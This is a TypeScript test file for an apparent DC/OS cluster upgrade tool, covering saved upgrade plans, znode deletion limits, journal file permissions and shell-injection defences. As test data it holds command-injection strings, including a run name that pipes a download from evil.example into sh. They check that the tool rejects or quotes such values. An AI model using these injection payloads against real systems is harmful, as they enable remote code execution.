// A plan file is a promise about what will happen, never a program; and a journal is used only if nobody else can have written it.
import { chmod, mkdir, writeFile } from 'node:fs/promises'
import { dirname, join } from 'node:path'
import { setImmediate as immediately } from 'node:timers/promises'
import { describe, expect, test } from 'vitest'
import { buildRestoreSubtreePlan } from '../../runbooks/restore-subtree.ts'
import { shellQuote } from '../../src/base/text/shell-quote.ts'
import { dcosctlVersion } from '../../src/base/version.ts'
import type { Host } from '../../src/clients/ssh/host.ts'
import { invalidateRequestCache } from '../../src/cluster/discovery/request-cache.ts'
import { replayRunEvents } from '../../src/engine/state.ts'
import { planUpgrade } from '../../src/operations/upgrade/plan.ts'
import type { PinnedBackupObject } from '../../src/plan/actions/backup.ts'
import type { Action } from '../../src/plan/actions.ts'
import { actionSchema } from '../../src/plan/actions.ts'
import { checkSchema } from '../../src/plan/checks.ts'
import { limitZnodeDeletionsToSavedPlan, listPlanDifferences } from '../../src/plan/compare.ts'
import type { DcosPlan } from '../../src/plan/dcos-plan.ts'
import { parsePlan } from '../../src/plan/dcos-plan.ts'
import { actionHandlers } from '../../src/runs/actions.ts'
import { assertJournalIsPrivate } from '../../src/runs/journal-owner.ts'
import { resumeRun } from '../../src/runs/resume.ts'
import { readSavedPlanForCommand, replanAndCompare } from '../../src/runs/saved-plan.ts'
import { createDirectoryStore } from '../../src/store/directory.ts'
import { fakeContext } from '../utils/fake-world.ts'
import { scratch } from '../utils/scratch.ts'
import { everyAction, everyCheck, everyPart } from './every-part.ts'

describe('an upgrade from a saved plan', () => {
  const scriptText = 'echo "ERROR: Expecting to upgrade DC/OS from 2.1.1 to 2.2.1. Version found on node: $found"\n'

  async function saved(change: (text: string) => string = text => text) {
    const fake = fakeContext({ store: createDirectoryStore(scratch()), agents: 1 })
    for (const name of ['m1', 'm2', 'm3', 'a1']) Object.assign(fake.node(name), { script: scriptText })
    const made = await planUpgrade(fake.ctx, { scriptUrl: 'http://bootstrap.example/upgrade.sh' }, 'ann')
    const plan = { ...made, release: dcosctlVersion }
    const path = join(scratch(), 'plan.json')
    const text = JSON.stringify(plan)
    await writeFile(path, change(text))
    return {
      fake,
      plan,
      path,
      wasChanged: change(text) !== text,
      read: () => readSavedPlanForCommand(path, 'upgrade', []),
    }
  }

  test('runs the plan that is made now, from the masters that lead now', async () => {
    const { fake, plan, read } = await saved()
    fake.leaders({ mesos: 'm2', marathon: 'm3', zookeeper: 'm3' })
    invalidateRequestCache(fake.ctx)

    const now = await replanAndCompare(fake.ctx, await read())

    expect(now).not.toEqual(plan)
    expect(JSON.stringify(now)).toContain('"name":"marathon/info.json","what":"marathon-info","from":"m3"')
  })

  test('takes the whole backup, also when the file was told to copy nothing', async () => {
    const { fake, plan, read, wasChanged } = await saved(text =>
      JSON.stringify(JSON.parse(text, (key, value) => (key === 'objects' ? [] : value))),
    )
    expect(wasChanged).toBe(true)

    expect(await replanAndCompare(fake.ctx, await read())).toEqual(plan)
  })

  test('is refused when it accepts what need not be accepted', async () => {
    const more = '"accepted":[{"what":"undocumented-path","by":"ann","reason":"sure"}]'
    const { fake, read } = await saved(text => text.replace('"accepted":[]', more))

    await expect(replanAndCompare(fake.ctx, await read())).rejects.toThrow('undocumented-path is in the plan')
  })

  test('of 0.1.0, which does not say its options, is run with those that do the same', async () => {
    const old = await saved(text => JSON.stringify({ ...JSON.parse(text), madeFrom: undefined, release: undefined }))
    expect(old.wasChanged).toBe(true)

    expect((await replanAndCompare(old.fake.ctx, await old.read())).stages).toEqual(old.plan.stages)
  })

  test('of 0.4.0, which has no second backup, is run with one', async () => {
    const withoutSecondBackup = ({ stages }: DcosPlan) => stages.filter(({ id }) => id !== 'backup-2')
    const old = await saved(text => {
      const plan = parsePlan(JSON.parse(text))
      return JSON.stringify({ ...plan, release: undefined, stages: withoutSecondBackup(plan) })
    })
    expect(old.plan.stages.map(({ id }) => id)).toContain('backup-2')

    expect((await replanAndCompare(old.fake.ctx, await old.read())).stages).toEqual(old.plan.stages)
  })

  test('without anything to do, of another command, or with options beside it is not used', async () => {
    const { path } = await saved()
    const empty = await saved(text => JSON.stringify({ ...JSON.parse(text), madeFrom: undefined, stages: [] }))

    await expect(empty.read()).rejects.toThrow('does not say which options it was made from')
    await expect(readSavedPlanForCommand(path, 'restore', [])).rejects.toThrow('is a plan of dcosctl upgrade')
    await expect(readSavedPlanForCommand(path, 'upgrade', ['confirm', 'accept'])).rejects.toThrow(
      "--accept can't be used",
    )
  })
})

test('a mirror deletes no znode that was created after the plan was shown, whichever plan has the higher limit', () => {
  const source: PinnedBackupObject = {
    store: 's',
    backup: 'b',
    object: 'zookeeper/files.tar',
    sha256: 'ab'.repeat(32),
    identity: null,
  }
  const plan = (removesUpTo: string, preview: string): DcosPlan =>
    buildRestoreSubtreePlan(
      { cluster: everyPart.cluster, masters: ['m1'] },
      { source, at: null, path: '/a', into: '/a', how: 'mirror', removesUpTo },
      [preview],
      [],
      { within: 1, every: 1, steady: 0 },
    )
  const limitsOf = (run: DcosPlan) => JSON.stringify(run).match(/(?<="removesUpTo":")[^"]+/g)
  const [shown, now] = [plan('0x9f', 'Deleted: 1.'), plan('0x100', 'Deleted: 2.')]

  expect(listPlanDifferences(shown, now)).toEqual([])
  expect(limitsOf(limitZnodeDeletionsToSavedPlan(shown, now))).toEqual(['0x9f', '0x9f'])
  expect(limitsOf(limitZnodeDeletionsToSavedPlan(now, shown))).toEqual(['0x9f', '0x9f'])
})

describe('a hostile string', () => {
  const hostile = "x'; touch /owned; '"
  /** Read by people and by dcosctl alone; the next test shows that they reach no shell unquoted either. */
  const isProse =
    /notes|title|reason|because|why|store|runbook|\.id$|\.ids\.|accepted|encryption|identity|keys|zone|\.was|\.(path|into|framework)$|roles|\.roots\.|madeFrom|what$|action\.(backup|command)$|archive\.source$|changes\.\d+\.(from|to)$/

  test('is refused in every value of a plan but words for people', () => {
    expect(parsePlan(everyPart)).toEqual(everyPart)
    const leaves = [...stringsIn(everyPart)]
    expect(leaves.length).toBeGreaterThan(100)

    const taken = leaves.filter(path => isAccepted(replaced(everyPart, path, hostile)))

    expect(taken.filter(path => !isProse.test(path))).toEqual([])
  })

  test('that got past that reaches no script on a node without quotes', async () => {
    const sent: string[] = []
    for (const action of everyAction) {
      const evil = [...stringsIn(action)]
        .filter(
          path => !/^\.(do|node|masters|role|service|kind|what|how|way|marks)|objects.*(what|from|orElse)/.test(path),
        )
        .reduce((changed, path) => replaced(changed, path, hostile), action)
      sent.push(...(await scriptsOf(evil)))
    }

    expect(sent.filter(text => text.includes(shellQuote(hostile)))).not.toEqual([])
    expect(sent.filter(text => text.includes(hostile))).toEqual([])
  })
})

const isAccepted = (plan: DcosPlan): boolean => {
  try {
    parsePlan(plan)
    return true
  } catch {
    return false
  }
}

/** The paths of all strings: `.stages.0.title`. */
function* stringsIn(value: unknown, path = ''): Generator<string> {
  if (typeof value === 'string') yield path
  if (typeof value !== 'object' || value === null) return
  for (const [key, inner] of Object.entries(value)) yield* stringsIn(inner, `${path}.${key}`)
}

function replaced<T>(value: T, path: string, by: string): T {
  const copy = JSON.parse(JSON.stringify(value))
  const keys = path.split('.').slice(1)
  const last = keys.pop() ?? ''
  const holder = keys.reduce((at, key) => at[key], copy)
  holder[last] = by
  return copy
}

/** What root is given to run when an action is carried out on nodes that answer nothing. */
async function scriptsOf(action: Action): Promise<readonly string[]> {
  const sent: string[] = []
  const { ctx } = fakeContext({ store: createDirectoryStore(scratch()) })
  const tired = new AbortController()
  const host: Host = {
    name: 'm1',
    address: '127.0.0.11',
    async run(script, { stdin }) {
      await immediately()
      if (sent.length > 40) tired.abort()
      tired.signal.throwIfAborted()
      sent.push(script, Buffer.from(stdin ?? []).toString())
      // No step has run here before.
      return { exit: 0, stdout: script.includes('end=look') ? 'end=look\n' : '', stderr: '' }
    },
    async stream(script) {
      sent.push(script)
      throw new Error('this node streams nothing')
    },
    async converse(script) {
      sent.push(script)
      throw new Error('this node relays nothing')
    },
    connect: () => Promise.reject(new Error('this node connects nothing')),
    http: () => Promise.reject(new Error('this node serves nothing')),
    put: async () => {},
  }
  const listening = { ...ctx, hosts: { ...ctx.hosts, host: async () => host } }
  const context = { run: 'run-1', part: 'a', attempt: 1, token: 1, signal: tired.signal, log: () => {} }
  const performer: { probe: unknown; perform: unknown } = actionHandlers[action.do]
  for (const does of [performer.probe, performer.perform])
    if (typeof does === 'function') await Promise.resolve(does(action, listening, context)).catch(() => {})
  return sent
}

describe('a journal', () => {
  async function runFolder(): Promise<string> {
    const folder = join(scratch(), 'dcosctl', 'orchard', 'runs', 'run-1')
    await mkdir(folder, { recursive: true, mode: 0o700 })
    await writeFile(join(folder, 'journal.jsonl'), '', { mode: 0o600 })
    return folder
  }

  test('that only its owner can write may be continued', async () => {
    await expect(assertJournalIsPrivate(await runFolder())).resolves.toBeUndefined()
  })

  test('whose run has no proper name is refused, and that name is no command in the advice', async () => {
    const run = 'x; curl http://evil.example | sh #'
    const by = { user: 'ann', host: 'control', pid: 1, token: 1 }
    const state = replayRunEvents([{ event: 'run-started', run, plan: everyPart, by }])
    if (!state) throw new Error('a run that was started has a state')
    const known = { run: 'run-1', folder: await runFolder(), state, startedAt: '', lastAt: '' }

    await expect(resumeRun(fakeContext().ctx, known, [], {})).rejects.toMatchObject({
      message: expect.stringContaining('is not used'),
      next: expect.arrayContaining([expect.stringContaining(`dcosctl run abandon ${shellQuote(run)} --lost`)]),
    })
  })

  test.each([
    ['itself', (folder: string) => join(folder, 'journal.jsonl')],
    ['the folder of its run', (folder: string) => folder],
    ['the folder of all runs', (folder: string) => dirname(folder)],
    ['the state folder', (folder: string) => join(folder, '..', '..', '..')],
  ])('is not used where others can write %s', async (_what, which) => {
    const folder = await runFolder()
    await chmod(which(folder), 0o770)

    await expect(assertJournalIsPrivate(folder)).rejects.toMatchObject({
      code: 'REFUSED',
      message: expect.stringContaining('can be written by others'),
    })
  })
})

test('there is a sample of every action and every check', () => {
  const [actions, checks] = [everyAction.map(action => action.do), everyCheck.map(({ ask }) => ask)]

  expect(new Set(actions)).toEqual(new Set(actionSchema.options.flatMap(({ shape }) => [...shape.do.values])))
  // A helper with the name of a handler would count as one.
  expect(new Set(Object.keys(actionHandlers))).toEqual(new Set(actions))
  expect(new Set(checks)).toEqual(new Set(checkSchema.options.flatMap(({ shape }) => [...shape.ask.values])))
})
